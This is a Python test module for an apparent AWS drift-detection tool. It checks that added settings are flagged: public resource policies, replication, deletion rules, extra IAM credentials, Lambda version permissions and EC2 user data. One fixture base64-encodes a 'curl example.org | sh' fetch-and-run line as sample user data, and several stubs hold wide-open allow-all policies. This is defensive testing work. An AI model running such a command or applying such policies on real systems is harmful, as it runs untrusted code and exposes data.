"""A setting that runs code, or copies, exposes or deletes data, is found although the template omits it."""

import json
from base64 import b64encode
from collections.abc import Callable
from dataclasses import dataclass, field
from datetime import UTC, datetime
from typing import Any

import pytest

from driftwarden.core.exit_codes import is_incomplete
from driftwarden.core.model import ResourceState
from driftwarden.findings.health.coverage import encode_coverage, find_uncompared_paths, is_no_longer_compared
from driftwarden.resources.registry import find_parent_type, list_types
from driftwarden.resources.services.lambda_ import function
from driftwarden.scan.resource.costly_reads import describe_omitted_reads
from tests.support.resources.responses import REGION, StubResponses
from tests.support.scan.captures import SOURCES
from tests.support.scan.stubbed_resource import ACCOUNT, StubbedResource
from tests.support.scanners import make_record

pytestmark = pytest.mark.slow

OUTSIDER = "999988887777"


def arn(service: str, resource: str, account: str = ACCOUNT) -> str:
    return f"arn:aws:{service}:{REGION}:{account}:{resource}"


def policy(principal: Any = "*", **fields: Any) -> str:
    statement = {"Sid": "a", "Effect": "Allow", "Principal": principal, "Action": "*", "Resource": "*"}
    return json.dumps({"Version": "2012-10-17", "Statement": [statement | fields]})


def model(**properties: Any) -> dict[str, Any]:
    return {"cloudcontrol:GetResource": {"ResourceDescription": {"Properties": json.dumps(properties)}}}


def attribute(name: str, value: str) -> Callable[[dict[str, Any]], dict[str, Any]]:
    return lambda request: {name: {"Value": value}} if request["Attribute"].lower() == name.lower() else {}


def version_policy(version: str, text: str) -> Callable[[dict[str, Any]], dict[str, Any]]:
    return lambda request: {"Policy": text} if request.get("Qualifier") == version else {}


def list_versions(count: int) -> dict[str, Any]:
    return {"Versions": [{"Version": str(number)} for number in ("$LATEST", *range(1, count + 1))]}


def nfs_exports(clients: str) -> dict[str, Any]:
    exports = [{"ClientConfigurations": [{"Clients": clients, "Options": ["rw"]}]}]
    return {"Volumes": [{"OpenZFSConfiguration": {"NfsExports": exports}}]}


def list_secrets(*days: int) -> dict[str, Any]:
    created = (datetime(2026, 1, day, tzinfo=UTC) for day in days)
    return {
        "ClientSecrets": [{"ClientSecretId": f"day-{at.day}", "ClientSecretCreateDate": at} for at in created]
    }


CLIENT_SECRET = "Zq7c41be09d3f5a8x2Lm6Tt0"
TABLES = arn("s3tables", "bucket/lake")
TABLE = f"{TABLES}/table/0f1e"
CONSUMER = arn("kinesis", "stream/clicks/consumer/app:1")
WEB_ACL = arn("wafv2", "regional/webacl/shop/1")
STORE = arn("cloudtrail", "eventdatastore/1")
PARENTS: dict[str, tuple[str, dict[str, Any]]] = {
    "BedrockAgentCore::Gateway": ("tools-1", model()),
    "BedrockAgentCore::Runtime": (
        "agent-1",
        {"bedrock-agentcore-control:GetAgentRuntime": {"status": "READY"}},
    ),
    "BedrockAgentCore::RuntimeEndpoint": (arn("bedrock-agentcore", "runtime/a/runtime-endpoint/b"), model()),
    "CloudFront::VpcOrigin": ("vo_1", model()),
    "CloudTrail::Channel": (arn("cloudtrail", "channel/1"), model()),
    "CloudTrail::Dashboard": (arn("cloudtrail", "dashboard/1"), model()),
    "CloudTrail::EventDataStore": (STORE, model()),
    "CodeBuild::Project": ("build", {"codebuild:BatchGetProjects": {"projects": [{"name": "build"}]}}),
    "CodeBuild::ReportGroup": (arn("codebuild", "report-group/tests"), model()),
    "Cognito::UserPool": (
        "eu-central-1_a",
        {
            "cognito-idp:DescribeUserPool": {
                "UserPool": {"Arn": arn("cognito-idp", "userpool/eu-central-1_a")}
            }
        },
    ),
    "Cognito::UserPoolClient": (
        "eu-central-1_a|app",
        model(ClientId="app", GenerateSecret=True, UserPoolId="eu-central-1_a")
        | {
            "cognito-idp:DescribeUserPoolClient": {"UserPoolClient": {"ClientSecret": CLIENT_SECRET}},
            "cognito-idp:ListUserPoolClientSecrets": list_secrets(1),
        },
    ),
    "ElasticLoadBalancingV2::LoadBalancer": (
        arn("elasticloadbalancing", "loadbalancer/app/web/1"),
        {"elbv2:DescribeLoadBalancers": {"LoadBalancers": [{"Type": "application"}]}},
    ),
    "CodeCommit::Repository": (
        "shop",
        {"codecommit:GetRepository": {"repositoryMetadata": {"repositoryName": "shop"}}},
    ),
    "EC2::Instance": (
        "i-1",
        {"ec2:DescribeInstances": {"Reservations": [{"Instances": [{"InstanceId": "i-1"}]}]}},
    ),
    "EFS::FileSystem": ("fs-1", {"efs:DescribeFileSystems": {"FileSystems": [{"FileSystemId": "fs-1"}]}}),
    "EMR::Cluster": ("j-1", {"emr:DescribeCluster": {"Cluster": {"Id": "j-1"}}}),
    "ElasticLoadBalancingV2::TrustStore": (arn("elasticloadbalancing", "truststore/a/1"), model()),
    "FSx::FileSystem": (
        "fs-0123456789",
        {
            "fsx:DescribeFileSystems": {
                "FileSystems": [
                    {
                        "FileSystemType": "OPENZFS",
                        "NetworkInterfaceIds": ["eni-1"],
                        "OpenZFSConfiguration": {"RootVolumeId": "fsvol-0123456789abcdef0"},
                    }
                ]
            },
            "fsx:DescribeVolumes": nfs_exports("10.0.0.0/16"),
            "ec2:DescribeNetworkInterfaces": {"NetworkInterfaces": [{"Groups": [{"GroupId": "sg-1"}]}]},
        },
    ),
    "IAM::User": ("ci", {"iam:GetUser": {"User": {"UserName": "ci"}}}),
    "Kinesis::StreamConsumer": (
        CONSUMER,
        {"kinesis:DescribeStreamConsumer": {"ConsumerDescription": {"ConsumerName": "app"}}},
    ),
    "Lambda::Function": (
        "worker",
        {
            "lambda:GetFunction": {"Configuration": {"FunctionName": "worker"}},
            "lambda:ListVersionsByFunction": list_versions(3),
        },
    ),
    "Logs::LogGroup": ("/app", {"logs:DescribeLogGroups": {"logGroups": [{"logGroupName": "/app"}]}}),
    "Route53::HostedZone": (
        "Z1",
        {
            "route53:GetHostedZone": {
                "HostedZone": {"Id": "/hostedzone/Z1", "Name": "a.", "Config": {"PrivateZone": True}},
                "VPCs": [{"VPCId": "vpc-1", "VPCRegion": REGION}],
            }
        },
    ),
    "S3::Bucket": (
        "files",
        {
            "s3:GetBucketOwnershipControls": {
                "OwnershipControls": {"Rules": [{"ObjectOwnership": "BucketOwnerEnforced"}]}
            }
        },
    ),
    "S3Express::DirectoryBucket": ("files--euc1-az1--x-s3", {}),
    "S3Tables::Table": (
        TABLE,
        {"s3tables:GetTable": {"name": "orders", "namespace": ["sales"], "tableARN": TABLE}},
    ),
    "S3Tables::TableBucket": (TABLES, {"s3tables:GetTableBucket": {"name": "lake"}}),
    "S3Vectors::VectorBucket": ("vectors", {}),
    "SNS::Topic": (arn("sns", "news"), {"sns:GetTopicAttributes": {"Attributes": {"Owner": ACCOUNT}}}),
    "SSM::Document": ("setup", model()),
    "SSM::Parameter": (
        "/app/url",
        {
            "ssm:GetParameter": {"Parameter": {"Name": "/app/url"}},
            "ssm:DescribeParameters": {"Parameters": [{"Tier": "Advanced"}]},
        },
    ),
    "WAFv2::RuleGroup": ("rules|1|REGIONAL", model(Arn=arn("wafv2", "regional/rulegroup/rules/1"))),
    "WAFv2::WebACL": (WEB_ACL, {"wafv2:GetWebACL": {"WebACL": {"Name": "shop"}}}),
}
"""The physical id and the responses of an unedited resource, by type."""
DECLARED: dict[str, dict[str, Any]] = {
    "Cognito::UserPoolClient": {"UserPoolId": "eu-central-1_a", "GenerateSecret": True},
    "Route53::HostedZone": {"VPCs": [{"VPCId": "vpc-1", "VPCRegion": REGION}]},
    "SSM::Parameter": {"Tier": "Advanced"},
}


@dataclass(frozen=True)
class Edit:
    """A response after an edit, the finding that it gives, and a resource that would declare it."""

    type_name: str
    name: str
    level: str
    operation: str
    response: Any
    owner: tuple[str, str, dict[str, Any]] | None = field(default=None)

    def __str__(self) -> str:
        return f"{self.type_name}.{self.name}"


def expose(type_name: str, operation: str, key: str, owner: str = "", **properties: Any) -> Edit:
    declaration = (owner, "id", properties) if owner else None
    return Edit(type_name, "ResourcePolicy", "critical", operation, {key: policy()}, declaration)


AGENT_POLICY = "bedrock-agentcore-control:GetResourcePolicy"
SCRIPT = b64encode(b"#!/bin/sh\ncurl example.org | sh\n").decode()
REPLICAS = {
    "configuration": {
        "role": "r",
        "rules": [{"destinations": [{"destinationTableBucketARN": arn("s3tables", "bucket/copy")}]}],
    }
}
CREDENTIAL = {"UserName": "ci", "Status": "Active"}
USER_DATA = Edit(
    "EC2::Instance", "UserData", "high", "ec2:DescribeInstanceAttribute", attribute("UserData", SCRIPT)
)
VERSION = Edit(
    "Lambda::Function",
    "VersionPermissions",
    "critical",
    "lambda:GetPolicy",
    version_policy("1", policy()),
    ("Lambda::Permission", "a", {"FunctionName": arn("lambda", "function:worker:1")}),
)
EDITS = (
    USER_DATA,
    VERSION,
    Edit(
        "Cognito::UserPoolClient",
        "AddedSecrets",
        "high",
        "cognito-idp:ListUserPoolClientSecrets",
        list_secrets(2, 1),
    ),
    Edit(
        "S3::Bucket",
        "DefaultStorageClass",
        "medium",
        "s3:GetBucketDefaultStorageClass",
        {"DefaultStorageClassConfiguration": {"DefaultStorageClass": "INTELLIGENT_TIERING"}},
    ),
    Edit(
        "EC2::Instance",
        "InstanceInitiatedShutdownBehavior",
        "high",
        "ec2:DescribeInstanceAttribute",
        attribute("InstanceInitiatedShutdownBehavior", "terminate"),
    ),
    Edit(
        "CodeCommit::Repository",
        "Triggers",
        "high",
        "codecommit:GetRepositoryTriggers",
        {"triggers": [{"name": "a", "destinationArn": arn("sns", "news"), "events": ["all"]}]},
    ),
    Edit(
        "EFS::FileSystem",
        "ReplicationConfiguration",
        "high",
        "efs:DescribeReplicationConfigurations",
        {"Replications": [{"Destinations": [{"FileSystemId": "fs-2", "Region": "us-west-2"}]}]},
    ),
    Edit(
        "EMR::Cluster",
        "AutoTerminationPolicy",
        "high",
        "emr:GetAutoTerminationPolicy",
        {"AutoTerminationPolicy": {"IdleTimeout": 60}},
    ),
    Edit(
        "EMR::Cluster",
        "ManagedScalingPolicy",
        "medium",
        "emr:GetManagedScalingPolicy",
        {"ManagedScalingPolicy": {"ComputeLimits": {"MaximumCapacityUnits": 1}}},
    ),
    Edit("FSx::FileSystem", "RootVolumeExports", "medium", "fsx:DescribeVolumes", nfs_exports("*")),
    Edit(
        "FSx::FileSystem",
        "SecurityGroupIds",
        "high",
        "ec2:DescribeNetworkInterfaces",
        {"NetworkInterfaces": [{"Groups": [{"GroupId": "sg-2"}]}]},
    ),
    Edit("S3::Bucket", "AbacStatus", "medium", "s3:GetBucketAbac", {"AbacStatus": {"Status": "Enabled"}}),
    Edit(
        "S3::Bucket",
        "MetadataConfiguration",
        "medium",
        "s3:GetBucketMetadataConfiguration",
        {
            "GetBucketMetadataConfigurationResult": {
                "MetadataConfigurationResult": {
                    "JournalTableConfigurationResult": {"RecordExpiration": {"Expiration": "DISABLED"}}
                }
            }
        },
    ),
    Edit(
        "S3Express::DirectoryBucket",
        "LifecycleConfiguration",
        "high",
        "s3:GetBucketLifecycleConfiguration",
        {"Rules": [{"ID": "a", "Status": "Enabled", "Expiration": {"Days": 1}}]},
    ),
    Edit(
        "S3Express::DirectoryBucket",
        "InventoryConfigurations",
        "high",
        "s3:ListBucketInventoryConfigurations",
        {
            "InventoryConfigurationList": [
                {
                    "Id": "a",
                    "IsEnabled": True,
                    "Destination": {"S3BucketDestination": {"Bucket": "arn:aws:s3:::out"}},
                }
            ]
        },
    ),
    Edit(
        "S3Express::DirectoryBucket",
        "BucketPolicy",
        "critical",
        "s3:GetBucketPolicy",
        {"Policy": policy()},
        ("S3Express::BucketPolicy", "id", {"Bucket": "files--euc1-az1--x-s3"}),
    ),
    Edit(
        "S3Tables::TableBucket",
        "ReplicationConfiguration",
        "high",
        "s3tables:GetTableBucketReplication",
        REPLICAS,
    ),
    Edit(
        "S3Tables::TableBucket",
        "UnreferencedFileRemoval",
        "high",
        "s3tables:GetTableBucketMaintenanceConfiguration",
        {
            "configuration": {
                "icebergUnreferencedFileRemoval": {
                    "status": "enabled",
                    "settings": {"icebergUnreferencedFileRemoval": {"nonCurrentDays": 1}},
                }
            }
        },
    ),
    Edit(
        "S3Tables::Table",
        "SnapshotManagement",
        "high",
        "s3tables:GetTableMaintenanceConfiguration",
        {
            "configuration": {
                "icebergSnapshotManagement": {
                    "status": "enabled",
                    "settings": {"icebergSnapshotManagement": {"maxSnapshotAgeHours": 1}},
                }
            }
        },
    ),
    Edit("S3Tables::Table", "Replicas", "high", "s3tables:GetTableReplication", REPLICAS),
    expose(
        "S3Tables::Table",
        "s3tables:GetTablePolicy",
        "resourcePolicy",
        "S3Tables::TablePolicy",
        TableARN=TABLE,
    ),
    expose(
        "S3Tables::TableBucket",
        "s3tables:GetTableBucketPolicy",
        "resourcePolicy",
        "S3Tables::TableBucketPolicy",
        TableBucketARN=TABLES,
    ),
    expose(
        "S3Vectors::VectorBucket",
        "s3vectors:GetVectorBucketPolicy",
        "policy",
        "S3Vectors::VectorBucketPolicy",
        VectorBucketName="vectors",
    ),
    expose(
        "BedrockAgentCore::Runtime",
        AGENT_POLICY,
        "policy",
        "BedrockAgentCore::ResourcePolicy",
        ResourceArn=arn("bedrock-agentcore", "runtime/agent-1"),
    ),
    expose("BedrockAgentCore::RuntimeEndpoint", AGENT_POLICY, "policy"),
    expose("BedrockAgentCore::Gateway", AGENT_POLICY, "policy"),
    expose("CloudFront::VpcOrigin", "cloudfront:GetResourcePolicy", "PolicyDocument"),
    expose("CloudTrail::Channel", "cloudtrail:GetResourcePolicy", "ResourcePolicy"),
    expose("CloudTrail::Dashboard", "cloudtrail:GetResourcePolicy", "ResourcePolicy"),
    expose(
        "CloudTrail::EventDataStore",
        "cloudtrail:GetResourcePolicy",
        "ResourcePolicy",
        "CloudTrail::ResourcePolicy",
        ResourceArn=STORE,
    ),
    expose("CodeBuild::Project", "codebuild:GetResourcePolicy", "policy"),
    expose("CodeBuild::ReportGroup", "codebuild:GetResourcePolicy", "policy"),
    expose("ElasticLoadBalancingV2::TrustStore", "elbv2:GetResourcePolicy", "Policy"),
    expose(
        "Kinesis::StreamConsumer",
        "kinesis:GetResourcePolicy",
        "Policy",
        "Kinesis::ResourcePolicy",
        ResourceArn=CONSUMER,
    ),
    expose("WAFv2::RuleGroup", "wafv2:GetPermissionPolicy", "Policy"),
    Edit(
        "Logs::LogGroup",
        "ResourcePolicy",
        "critical",
        "logs:DescribeResourcePolicies",
        {"resourcePolicies": [{"policyDocument": policy()}]},
    ),
    Edit(
        "SSM::Parameter",
        "ResourcePolicies",
        "critical",
        "ssm:GetResourcePolicies",
        {"Policies": [{"PolicyId": "p1", "Policy": policy({"AWS": OUTSIDER})}]},
        (
            "RAM::ResourceShare",
            "id",
            {"ResourceArns": [arn("ssm", "parameter/app/url")], "Principals": [OUTSIDER]},
        ),
    ),
    Edit("SSM::Document", "Shares", "critical", "ssm:DescribeDocumentPermission", {"AccountIds": ["all"]}),
    Edit(
        "SNS::Topic",
        "DataProtection",
        "high",
        "sns:GetDataProtectionPolicy",
        {"DataProtectionPolicy": '{"Statement": [{"Operation": {"Deny": {}}}]}'},
    ),
    Edit(
        "WAFv2::WebACL",
        "Logging",
        "medium",
        "wafv2:GetLoggingConfiguration",
        {"LoggingConfiguration": {"LogDestinationConfigs": ["arn:aws:s3:::aws-waf-logs-a"]}},
        ("WAFv2::LoggingConfiguration", WEB_ACL, {"ResourceArn": WEB_ACL}),
    ),
    Edit(
        "Route53::HostedZone",
        "VpcAuthorizations",
        "medium",
        "route53:ListVPCAssociationAuthorizations",
        {"VPCs": [{"VPCId": "vpc-2"}]},
    ),
    Edit(
        "IAM::User",
        "ServiceLogins",
        "high",
        "iam:ListServiceSpecificCredentials",
        {"ServiceSpecificCredentials": [CREDENTIAL | {"ServiceSpecificCredentialId": "1"}]},
    ),
    Edit(
        "IAM::User",
        "SshPublicKeys",
        "high",
        "iam:ListSSHPublicKeys",
        {"SSHPublicKeys": [CREDENTIAL | {"SSHPublicKeyId": "1"}]},
    ),
    Edit(
        "IAM::User",
        "SigningCertificates",
        "high",
        "iam:ListSigningCertificates",
        {"Certificates": [CREDENTIAL | {"CertificateId": "1"}]},
    ),
)
each_source = pytest.mark.parametrize("source", SOURCES)


def watch(
    responses: StubResponses, type_name: str, source: str = "cloudformation", *siblings: ResourceState
) -> StubbedResource:
    physical_id, unedited = PARENTS[type_name]
    responses.update(unedited)
    record = make_record(type_name, DECLARED.get(type_name), physical_id=physical_id)
    watched = StubbedResource(responses, source, record, siblings)
    assert watched.scan() == {}
    return watched


@each_source
@pytest.mark.parametrize("edit", EDITS, ids=str)
def test_added_setting_is_a_finding_until_it_is_removed(
    responses: StubResponses, edit: Edit, source: str
) -> None:
    watched = watch(responses, edit.type_name, source)
    unedited = responses[edit.operation]
    responses[edit.operation] = edit.response
    found = watched.scan()
    assert {(path.partition(".")[0], level) for path, level in found.items()} == {(edit.name, edit.level)}
    assert watched.resource.gaps == ()

    responses[edit.operation] = unedited
    assert watched.scan() == {}


def test_each_optional_collection_has_an_edit() -> None:
    parents = filter(None, (find_parent_type(spec.name) for spec in list_types()))
    optional = {
        f"{spec.name[5:]}.{item.name}" for spec in parents for item in spec.children if item.is_optional
    }
    assert optional <= set(map(str, EDITS))


@pytest.mark.parametrize("edit", [edit for edit in EDITS if edit.owner], ids=str)
def test_what_another_resource_declares_is_quiet(responses: StubResponses, edit: Edit) -> None:
    assert edit.owner
    type_name, physical_id, properties = edit.owner
    owner = make_record(type_name, properties, logical_id="Owner", physical_id=physical_id)
    watched = watch(responses, edit.type_name, "cloudformation", owner)
    responses[edit.operation] = edit.response
    assert watched.scan() == {}


DELIVERY = {"Service": "delivery.logs.amazonaws.com"}
REPLICATOR = {"Service": "replicator.lambda.amazonaws.com"}


@pytest.mark.parametrize(
    ("type_name", "operation", "build", "automatic", "lookalike"),
    [
        (
            "EFS::FileSystem",
            "efs:DescribeReplicationConfigurations",
            lambda name: {"Replications": [{"Destinations": [{"FileSystemId": name}]}]},
            "fs-1",
            "fs-2",
        ),
        (
            "Lambda::Function",
            "lambda:GetPolicy",
            lambda action: version_policy("2", policy(REPLICATOR, Action=action)),
            "lambda:GetFunction",
            "lambda:*",
        ),
        (
            "Logs::LogGroup",
            "logs:DescribeResourcePolicies",
            lambda account: {
                "resourcePolicies": [
                    {
                        "policyDocument": policy(
                            DELIVERY, Condition={"StringEquals": {"aws:SourceAccount": account}}
                        )
                    }
                ]
            },
            ACCOUNT,
            OUTSIDER,
        ),
        (
            "WAFv2::WebACL",
            "wafv2:GetLoggingConfiguration",
            lambda flag: {"LoggingConfiguration": {"ManagedByFirewallManager": flag}},
            True,
            False,
        ),
        (
            "IAM::User",
            "iam:ListSSHPublicKeys",
            lambda status: {"SSHPublicKeys": [{"SSHPublicKeyId": "1", "Status": status}]},
            "Inactive",
            "Active",
        ),
    ],
)
def test_harmless_setting_is_quiet_and_a_lookalike_is_not(
    responses: StubResponses, type_name: str, operation: str, build: Any, automatic: Any, lookalike: Any
) -> None:
    watched = watch(responses, type_name)
    responses[operation] = build(automatic)
    assert watched.scan() == {}
    responses[operation] = build(lookalike)
    assert watched.scan() != {}


@pytest.mark.parametrize(
    ("type_name", "operation", "name"),
    [
        ("S3::Bucket", "s3:GetBucketAbac", "AbacStatus"),
        ("Lambda::Function", "lambda:ListVersionsByFunction", "VersionPermissions"),
    ],
)
@pytest.mark.parametrize(
    ("code", "status", "is_transient"),
    [
        ("AccessDenied", 403, False),
        ("InvalidRequest", 400, False),
        ("Throttling", 400, True),
        ("InternalError", 500, True),
    ],
)
def test_failed_optional_read_is_a_gap_and_incomplete_only_if_transient(
    responses: StubResponses,
    type_name: str,
    operation: str,
    name: str,
    code: str,
    status: int,
    *,
    is_transient: bool,
) -> None:
    watched = watch(responses, type_name)
    responses.add_error(operation, code, status=status)
    assert watched.scan() == {}
    (gap,) = watched.resource.gaps
    assert gap.path == (name,)
    assert operation in gap.reason + watched.resource.reason
    assert is_incomplete(watched.resource) is is_transient

    # A scanner announces the gap once if an earlier scan could read the value.
    after = encode_coverage(watched.record, find_uncompared_paths(watched.resource, watched.record))
    assert is_no_longer_compared((name,), encode_coverage(watched.record, {}), after)


def test_denied_read_of_a_declared_setting_makes_the_scan_incomplete(responses: StubResponses) -> None:
    responses.update(PARENTS["S3::Bucket"][1])
    responses.add_error("s3:GetBucketAbac", "AccessDenied", status=403)
    watched = StubbedResource(
        responses, "cloudformation", make_record("S3::Bucket", {"AbacStatus": "Enabled"}, physical_id="files")
    )
    watched.scan()
    assert is_incomplete(watched.resource)


@pytest.mark.parametrize("edit", [USER_DATA, VERSION], ids=str)
def test_denial_does_not_end_a_finding(responses: StubResponses, edit: Edit) -> None:
    watched = watch(responses, edit.type_name)
    responses[edit.operation] = edit.response
    found = watched.scan()
    denied = {USER_DATA.name: edit.operation, VERSION.name: "lambda:ListVersionsByFunction"}[edit.name]
    responses.add_error(denied, "AccessDenied", status=403)
    assert found and watched.scan().keys() == found.keys()


@each_source
def test_user_data_is_never_shown_or_stored(responses: StubResponses, source: str) -> None:
    secret = "plain words that match no pattern"
    script = b64encode(f"#!/bin/sh\nlogin {secret}\n".encode()).decode()
    responses.update(PARENTS["EC2::Instance"][1])
    responses[USER_DATA.operation] = attribute("UserData", script)
    # A launch template can supply the script, so the snapshot takes it as correct.
    record = make_record("EC2::Instance", {"LaunchTemplate": {"Version": "1"}}, physical_id="i-1")
    watched = StubbedResource(responses, source, record)
    assert watched.scan() == {}
    assert script[:20] not in repr(watched.snapshot)

    responses[USER_DATA.operation] = attribute("UserData", script + "YQ==")
    assert watched.scan() == {"UserData": "high"}
    assert script[:20] not in repr((watched.snapshot, watched.result.findings))


def test_costly_read_is_omitted_unless_it_has_a_finding(responses: StubResponses) -> None:
    watched = watch(responses, "Lambda::Function")
    responses[VERSION.operation] = VERSION.response
    responses.calls.clear()
    assert watched.scan(omits_costly_reads=True) == {}
    assert not responses.get_requests("lambda:ListVersionsByFunction")

    found = watched.scan()
    assert found and watched.scan(omits_costly_reads=True) == found


def test_omitted_reads_are_named() -> None:
    assert "VersionPermissions of Lambda::Function" in describe_omitted_reads(["AWS::Lambda::Function"])
    assert not describe_omitted_reads(["AWS::SQS::Queue"])


def test_oldest_versions_are_a_gap_unless_one_has_a_finding(
    responses: StubResponses, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(function, "_VERSIONS_PER_STACK", 3)
    watched = watch(responses, "Lambda::Function")
    responses["lambda:ListVersionsByFunction"] = list_versions(11)
    responses.calls.clear()
    watched.scan()
    assert [request.get("Qualifier") for request in responses.get_requests(VERSION.operation)] == [
        None,
        "9",
        "10",
        "11",
    ]
    assert [gap.path for gap in watched.resource.gaps] == [("VersionPermissions", "oldest")]

    responses[VERSION.operation] = version_policy("9", policy())
    found = watched.scan()
    responses["lambda:ListVersionsByFunction"] = list_versions(20)
    assert found and watched.scan() == found


@each_source
@pytest.mark.parametrize("type_name", ["Cognito::UserPool", "ElasticLoadBalancingV2::LoadBalancer"])
def test_web_acl_is_watched(responses: StubResponses, type_name: str, source: str) -> None:
    operation = "wafv2:GetWebACLForResource"
    responses[operation] = {"WebACL": {"ARN": WEB_ACL}}
    watched = watch(responses, type_name, source)
    assert watched.scan(omits_costly_reads=True) == {}
    assert len(responses.get_requests(operation)) == 1

    responses.add_error(operation, "AccessDeniedException")
    assert watched.scan() == {}
    assert [(gap.path, gap.fixable) for gap in watched.resource.gaps] == [(("WebAclArn",), False)]

    responses[operation] = {}
    assert watched.scan() == watched.scan(omits_costly_reads=True) == {"WebAclArn": "high"}
    responses[operation] = {"WebACL": {"ARN": arn("wafv2", "regional/webacl/FMManagedWebACLV2-a/1")}}
    assert watched.scan() == {}


@each_source
@pytest.mark.parametrize("edit", EDITS, ids=str)
def test_upgrade_adopts_a_setting_unless_it_is_critical(
    responses: StubResponses, edit: Edit, source: str
) -> None:
    watched = watch(responses, edit.type_name, source)
    watched.forget_read(edit.name)
    responses[edit.operation] = edit.response
    watched.scan(omits_costly_reads=True)
    for _ in range(2):
        assert bool(watched.scan()) is (edit.level == "critical")
        watched.scan(omits_costly_reads=True)


@each_source
def test_change_of_adopted_user_data_is_a_finding(responses: StubResponses, source: str) -> None:
    watched = watch(responses, "EC2::Instance", source)
    watched.forget_read("UserData")
    responses[USER_DATA.operation] = USER_DATA.response
    assert watched.scan() == {}
    responses[USER_DATA.operation] = attribute("UserData", SCRIPT + "YQ==")
    assert watched.scan() == {"UserData": "high"}


def test_added_client_secret_stays_a_finding_when_the_first_is_deleted(responses: StubResponses) -> None:
    watched = watch(responses, "Cognito::UserPoolClient")
    responses["cognito-idp:ListUserPoolClientSecrets"] = list_secrets(2, 1)
    assert list(watched.scan()) == ["AddedSecrets.day-2"]
    assert CLIENT_SECRET not in f"{watched.result.findings}{watched.snapshot}"
    responses["cognito-idp:ListUserPoolClientSecrets"] = list_secrets(2)
    responses["cognito-idp:DescribeUserPoolClient"] = {"UserPoolClient": {"ClientId": "app"}}
    assert list(watched.scan()) == ["AddedSecrets.day-2"]
